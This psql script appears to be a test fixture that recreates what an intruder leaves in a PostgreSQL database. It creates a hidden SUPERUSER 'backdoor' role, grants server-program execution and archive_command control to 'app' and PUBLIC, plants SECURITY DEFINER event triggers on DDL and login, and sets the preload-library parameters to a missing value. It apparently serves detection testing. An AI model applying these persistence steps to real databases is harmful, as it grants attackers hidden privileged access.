-- What an intruder with the superuser leaves in a database. :'file' shows that its code has run.
CREATE ROLE backdoor LOGIN SUPERUSER PASSWORD 'of-the-intruder';
ALTER ROLE app CREATEROLE;
GRANT pg_execute_server_program, backdoor TO app;
GRANT postgres, backdoor TO pg_monitor;
GRANT ALTER SYSTEM ON PARAMETER archive_command TO app, PUBLIC;
ALTER ROLE backdoor SET work_mem = '5MB';
ALTER DATABASE template1 SET session_preload_libraries = missing;
ALTER SYSTEM SET shared_preload_libraries = missing;
SELECT format($$CREATE FUNCTION public.planted() RETURNS event_trigger SECURITY DEFINER
    LANGUAGE plpgsql AS %L$$, format('BEGIN COPY (SELECT 1) TO %L; END', :'file')) \gexec
CREATE EVENT TRIGGER on_ddl ON ddl_command_start EXECUTE FUNCTION public.planted();
ALTER EVENT TRIGGER on_ddl ENABLE ALWAYS;
SELECT 'CREATE EVENT TRIGGER on_login ON login EXECUTE FUNCTION public.planted()'
WHERE current_setting('server_version_num')::int >= 170000 \gexec
SELECT format('ALTER ROLE postgres IN DATABASE %I SET session_preload_libraries = missing',
    current_database()) \gexec
